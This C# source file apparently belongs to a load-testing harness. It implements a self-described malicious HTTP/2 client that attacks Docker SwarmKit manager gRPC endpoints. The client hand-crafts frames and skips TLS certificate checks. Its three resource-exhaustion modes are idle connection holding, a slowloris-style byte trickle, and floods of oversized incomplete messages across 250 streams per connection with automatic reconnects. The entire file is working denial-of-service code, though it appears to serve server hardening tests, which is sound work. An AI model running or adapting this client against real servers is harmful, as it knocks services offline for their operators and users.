// SPDX-License-Identifier: Apache-2.0
using System.Buffers.Binary;
using System.Net;
using System.Net.Security;
using System.Net.Sockets;
using System.Security.Authentication;
using System.Text;

namespace Load.AnonymousLoad;

/// <summary>A malicious client. It writes raw HTTP/2 frames, because a regular client cannot send incomplete requests.</summary>
internal static class Attacker
{
    private const int StreamsPerConnection = 250;
    private const int FramesPerStream = 40;
    private const int FirstWindow = 65_535;
    private const int WindowUpdateFrame = 8;
    private const int FrameBytes = 16 * 1024;
    private const int DataFrame = 0;
    private const int HeadersFrame = 1;
    private const int EndHeaders = 4;

    // The length prefix announces 4 MB, but most of the message never arrives.
    private static readonly byte[] MessageStart = [0, 0, 0x3D, 0x09, 0, .. new byte[FrameBytes - 5]];
    private static readonly TimeSpan RetryDelay = TimeSpan.FromMilliseconds(100);

    public static async Task RunAsync(IPEndPoint server, Attack attack, Counts counts, CancellationToken end)
    {
        while (!end.IsCancellationRequested)
        {
            try
            {
                using var tcp = new TcpClient(server.AddressFamily);
                await tcp.ConnectAsync(server, end);
                Interlocked.Increment(ref counts.Connections);
                if (attack == Attack.Silent)
                {
                    _ = await tcp.GetStream().ReadAsync(new byte[1], end);
                }
                else
                {
                    await using var tls = new SslStream(tcp.GetStream());
                    await tls.AuthenticateAsClientAsync(
                        new SslClientAuthenticationOptions
                        {
                            TargetHost = "swarm-manager",
                            ApplicationProtocols = [SslApplicationProtocol.Http2],
                            RemoteCertificateValidationCallback = static (_, _, _, _) => true,
                        },
                        end
                    );

                    using var frames = new SemaphoreSlim(FirstWindow / FrameBytes);
                    using var closed = CancellationTokenSource.CreateLinkedTokenSource(end);
                    Task writer = SendAsync(tls, attack, counts, frames, closed.Token);
                    try
                    {
                        await ReceiveAsync(tls, frames, end);
                    }
                    finally
                    {
                        await closed.CancelAsync();
                        await writer;
                    }
                }
            }
            catch (Exception e)
                when (e
                        is IOException
                            or SocketException
                            or AuthenticationException
                            or OperationCanceledException
                            or InvalidOperationException
                )
            {
                // The server rejected or closed the connection, so reconnect.
            }

            await Task.Delay(RetryDelay, end).ContinueWith(static _ => { }, TaskScheduler.Default);
        }
    }

    /// <summary>
    /// Reads responses until the connection closes, tracking how many DATA frames the server's flow control window allows.
    /// </summary>
    private static async Task ReceiveAsync(SslStream tls, SemaphoreSlim frames, CancellationToken end)
    {
        byte[] head = new byte[9];
        byte[] payload = new byte[FrameBytes];
        for (int credit = FirstWindow % FrameBytes; ; )
        {
            await tls.ReadExactlyAsync(head, end);
            int length = BinaryPrimitives.ReadInt32BigEndian(head) >>> 8;
            await tls.ReadExactlyAsync(payload.AsMemory(0, length), end);
            if (head[3] == WindowUpdateFrame && BinaryPrimitives.ReadInt32BigEndian(head.AsSpan(5)) == 0)
            {
                credit += BinaryPrimitives.ReadInt32BigEndian(payload);
                if (credit >= FrameBytes)
                {
                    frames.Release(credit / FrameBytes);
                    credit %= FrameBytes;
                }
            }
        }
    }

    private static async Task SendAsync(SslStream tls, Attack attack, Counts counts, SemaphoreSlim frames, CancellationToken end)
    {
        // The connection preface and an empty SETTINGS frame.
        await tls.WriteAsync("PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n\0\0\0\x4\0\0\0\0\0"u8.ToArray(), end);
        string path =
            attack == Attack.Large ? "/docker.swarmkit.v1.Control/CreateService" : "/docker.swarmkit.v1.NodeCA/IssueNodeCertificate";
        for (int i = 0; i < StreamsPerConnection; i++)
        {
            int stream = (i * 2) + 1;
            await tls.WriteAsync(Frame(HeadersFrame, EndHeaders, stream, Headers(path)), end);
            Interlocked.Increment(ref counts.Requests);

            if (attack == Attack.Slow)
            {
                await tls.WriteAsync(Frame(DataFrame, 0, stream, MessageStart.AsSpan(..5)), end);
                while (true)
                {
                    await Task.Delay(1000, end);
                    await tls.WriteAsync(Frame(DataFrame, 0, stream, [0]), end);
                    Interlocked.Increment(ref counts.Bytes);
                }
            }

            await frames.WaitAsync(end);
            await tls.WriteAsync(Frame(DataFrame, 0, stream, MessageStart), end);
            Interlocked.Add(ref counts.Bytes, FrameBytes);
        }

        for (int i = 0; i < StreamsPerConnection * FramesPerStream; i++)
        {
            await frames.WaitAsync(end);
            await tls.WriteAsync(Frame(DataFrame, 0, (i % StreamsPerConnection * 2) + 1, new byte[FrameBytes]), end);
            Interlocked.Add(ref counts.Bytes, FrameBytes);
        }
    }

    private static byte[] Frame(int type, int flags, int stream, ReadOnlySpan<byte> payload)
    {
        byte[] frame = new byte[9 + payload.Length];
        BinaryPrimitives.WriteInt32BigEndian(frame, (payload.Length << 8) | type);
        frame[4] = (byte)flags;
        BinaryPrimitives.WriteInt32BigEndian(frame.AsSpan(5), stream);
        payload.CopyTo(frame.AsSpan(9));
        return frame;
    }

    // Uncompressed HPACK: POST and http come from the static table, and the other fields are literals without indexing.
    private static byte[] Headers(string path) =>
        [
            0x83,
            0x86,
            .. Literal(":authority", "swarm-manager"),
            .. Literal(":path", path),
            .. Literal("content-type", "application/grpc"),
            .. Literal("te", "trailers"),
        ];

    private static byte[] Literal(string name, string value) =>
        [0, (byte)name.Length, .. Encoding.ASCII.GetBytes(name), (byte)value.Length, .. Encoding.ASCII.GetBytes(value)];
}
